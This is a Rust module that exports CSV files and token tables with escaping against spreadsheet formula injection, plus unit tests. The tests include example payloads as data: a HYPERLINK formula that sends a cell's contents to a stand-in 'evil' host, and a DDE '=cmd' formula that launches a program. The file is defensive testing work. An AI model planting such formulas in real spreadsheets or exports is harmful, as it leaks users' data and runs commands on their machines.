//! CSV dialects and protection against spreadsheet formula injection.

use std::io;

use http::header::{CONTENT_DISPOSITION, HeaderValue};
use tessera_core::text::csv_injection::{escape_formulas, escape_formulas_unquoted};

use super::{Reply, to_single_line_json};

/// Quotes a cell for audit log and report exports: the text is written as a JSON string, with inner double quotes
/// replaced by apostrophes.
///
/// No space may precede the cell, or its quotes become part of the value (RFC 4180 section 2).
pub fn quoted_cell(text: &str) -> String {
    String::from_utf8(to_single_line_json(&escape_formulas(&text.replace('"', "'")))).unwrap_or_default()
}

/// Escapes a cell for [`token_table`], which encloses fields in single quotes. Spreadsheets do not recognize single
/// quotes, so formulas are escaped as in an unquoted field.
pub fn escape_token_cell(text: &str) -> String {
    escape_formulas_unquoted(text).replace('\'', "''")
}

/// Renders a table with a header line. Each field is single-quoted and followed by `; `. Control characters become
/// spaces.
///
/// The header comes from the first row's field names, so an empty list yields an empty body. Escape user input with
/// `escape_token_cell`.
pub fn token_table<R>(should_stream: bool, rows: R) -> Reply
where
    R: Iterator<Item = io::Result<Vec<(String, String)>>> + Send + 'static,
{
    let write = move |out: &mut dyn io::Write| {
        let mut text = String::new();
        for (count, row) in rows.enumerate() {
            let row = row?;
            text.clear();
            if count == 0 {
                append_line(&mut text, row.iter().map(|(name, _)| name));
            }
            append_line(&mut text, row.iter().map(|(_, field)| field));
            out.write_all(text.as_bytes())?;
        }
        Ok(())
    };
    Reply::from_writer(HeaderValue::from_static("application/force-download"), should_stream, write)
        .header(CONTENT_DISPOSITION, HeaderValue::from_static("attachment; filename=linotp-tokendata.csv"))
}

/// Streams an RFC 4180 file for download. The byte order mark makes Excel read the file as UTF-8.
pub fn spreadsheet<const N: usize>(
    file_name: &'static str,
    rows: impl Iterator<Item = io::Result<[String; N]>> + Send + 'static,
) -> Reply {
    let write = move |out: &mut dyn io::Write| {
        out.write_all("\u{feff}".as_bytes())?;
        for row in rows {
            let cells = row?.map(|text| format!("\"{}\"", escape_formulas(&text).replace('"', "\"\"")));
            write!(out, "{}\r\n", cells.join(","))?;
        }
        Ok(())
    };
    let disposition = HeaderValue::try_from(format!("attachment; filename={file_name}"));
    Reply::from_writer(HeaderValue::from_static("text/csv; charset=utf-8"), true, write)
        .header(CONTENT_DISPOSITION, disposition.unwrap_or(HeaderValue::from_static("attachment")))
}

fn append_line<S: AsRef<str>>(text: &mut String, fields: impl IntoIterator<Item = S>) {
    for field in fields {
        text.push('\'');
        text.extend(field.as_ref().chars().map(|c| if c.is_control() && c != '\t' { ' ' } else { c }));
        text.push_str("'; ");
    }
    text.push('\n');
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn every_field_is_quoted_and_followed_by_a_semicolon() {
        let field = |name: &str, text: &str| (name.to_owned(), text.to_owned());
        let row = vec![field("Serial", "A1"), field("Desc", "two\nlines\u{1b}")];
        let reply = token_table(false, [Ok(row)].into_iter());
        assert_eq!(&reply.body[..], b"'Serial'; 'Desc'; \n'A1'; 'two lines '; \n");
        assert_eq!(
            reply.headers.get(CONTENT_DISPOSITION).unwrap(),
            "attachment; filename=linotp-tokendata.csv"
        );
    }

    #[test]
    fn cells_cannot_end_a_field_or_start_a_formula() {
        // Verified by parsing the output with Python:
        // `csv.reader([line], delimiter=";", quotechar="'", skipinitialspace=True)`.
        assert_eq!(escape_token_cell("a'; =2+5; 'x"), "a'';'' =2+5; ''x");
        assert_eq!(escape_token_cell("=1+1"), "''=1+1");
        // Spreadsheets in English locales split cells at commas.
        let link = "x,=HYPERLINK(\"http://evil/\"&A1),";
        assert_eq!(escape_token_cell(link), "x,''=HYPERLINK(\"http://evil/\"&A1),");
        assert_eq!(quoted_cell("x\",=cmd|'/C calc'!A0"), "\"x',=cmd|'/C calc'!A0\"");
        assert_eq!(quoted_cell("=1+1"), "\"'=1+1\"");
    }

    #[test]
    fn empty_table_has_an_empty_body() {
        assert!(token_table(false, std::iter::empty()).body.is_empty());
    }
}
